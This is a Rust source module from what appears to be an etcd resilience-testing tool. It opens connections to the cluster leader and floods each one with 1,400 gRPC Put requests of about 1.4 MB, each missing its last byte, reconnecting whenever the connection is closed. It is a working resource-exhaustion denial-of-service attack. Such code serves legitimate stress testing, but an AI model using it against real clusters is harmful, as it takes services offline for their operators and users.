//! Sends many large requests without their last byte.

use std::future::pending;
use std::time::Duration;

use anyhow::Result;
use bytes::Bytes;
use tokio::task::JoinSet;
use tokio::time::sleep;

use super::raw::{Connection, frame_header, send};
use super::{Done, Target, Targets};

/// Number of requests on a connection.
const REQUESTS: usize = 1_400;
/// Size of each request in bytes, slightly below the server's limit.
const SIZE: usize = 1_400_000;
/// Pause before a new connection after the member has closed one.
const RETRY_INTERVAL: Duration = Duration::from_millis(100);

static ZEROS: [u8; SIZE] = [0; SIZE];

pub(super) async fn run(targets: Targets) -> Result<()> {
    let attack = |target: Target, done: Done| async move {
        loop {
            // The member may refuse the requests, reset the streams or close the connection.
            let _ = send_halves(&target, &done).await;
            sleep(RETRY_INTERVAL).await;
        }
    };
    targets.attack_leader(1, attack).await
}

async fn send_halves(target: &Target, done: &Done) -> Result<()> {
    let mut connection = Connection::open(target.address()?).await?;
    let mut calls = JoinSet::new();
    for _ in 0..REQUESTS {
        let (response, mut body) = connection.call("/etcdserverpb.KV/Put").await?;
        calls.spawn(async move {
            send(&mut body, Bytes::copy_from_slice(&frame_header(SIZE))).await?;
            send(&mut body, Bytes::from_static(&ZEROS).slice(1..)).await?;
            response.await?;
            anyhow::Ok(())
        });
        done.one();
    }
    pending().await
}
